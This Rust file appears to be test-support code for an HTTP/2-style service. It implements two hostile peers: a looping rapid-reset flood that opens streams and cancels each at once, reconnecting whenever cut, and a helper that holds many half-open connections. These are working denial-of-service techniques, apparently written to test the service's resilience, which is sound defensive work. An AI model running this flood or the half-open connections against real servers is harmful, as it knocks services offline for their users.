//! Peers that only mean harm, each on a connection of its own until the value is dropped. What the service closes is opened again.

use crate::support::raw::{claim_headers, frame, framed_message, greeting};
use crate::support::requests::claim;
use std::io;
use std::net::SocketAddr;
use tokio::io::{AsyncReadExt, AsyncWriteExt};
use tokio::net::{TcpSocket, TcpStream};
use tokio::task::JoinSet;

const DATA: u8 = 0x0;
const RESET: u8 = 0x3;
const END_STREAM: u8 = 0x1;
const CANCEL: [u8; 4] = [0, 0, 0, 8];
/// Calls that are written at once.
const AT_A_TIME: u32 = 100;

/// Begins claims and resets each at once.
pub fn flood_of_resets(address: SocketAddr, peers: usize) -> JoinSet<()> {
    let mut flood = JoinSet::new();
    for number in 0..peers {
        flood.spawn(async move {
            loop {
                // Cut, or slow to be answered: it comes again.
                let _ = reset_until_cut(address, number).await;
            }
        });
    }
    flood
}

async fn reset_until_cut(address: SocketAddr, number: usize) -> io::Result<()> {
    // What nobody reads it would write in vain, and take processor time for it that is everybody's here.
    let socket = TcpSocket::new_v4()?;
    socket.set_send_buffer_size(16 * 1024)?;
    let mut stream = socket.connect(address).await?;
    stream.write_all(&greeting()).await?;
    let (mut said, mut stream) = stream.split();
    let flood = async {
        let mut first = 1;
        loop {
            let streams = (0..AT_A_TIME).map(|call| first + 2 * call);
            let calls = streams.flat_map(|stream| {
                let key = format!("hostile-{number}-{stream}");
                let message = framed_message(&claim(&key, "hostile"));
                [
                    claim_headers(stream),
                    frame(DATA, END_STREAM, stream, &message),
                    frame(RESET, 0, stream, &CANCEL),
                ]
                .concat()
            });
            stream.write_all(&calls.collect::<Vec<u8>>()).await?;
            first += 2 * AT_A_TIME;
        }
    };
    let listen = async {
        let mut heard = vec![0; 65536];
        while said.read(&mut heard).await? > 0 {}
        Ok(())
    };
    tokio::select! {
        ended = flood => ended,
        ended = listen => ended,
    }
}

/// Connects, and says nothing, or no more than a part of a greeting.
pub async fn half_open(address: SocketAddr, peers: usize) -> Vec<TcpStream> {
    let mut open = Vec::new();
    for number in 0..peers {
        let mut stream = TcpStream::connect(address).await.expect("it listens");
        let said = &greeting()[..10 * (number % 2)];
        // It may have had to make room already.
        let _ = stream.write_all(said).await;
        open.push(stream);
    }
    open
}
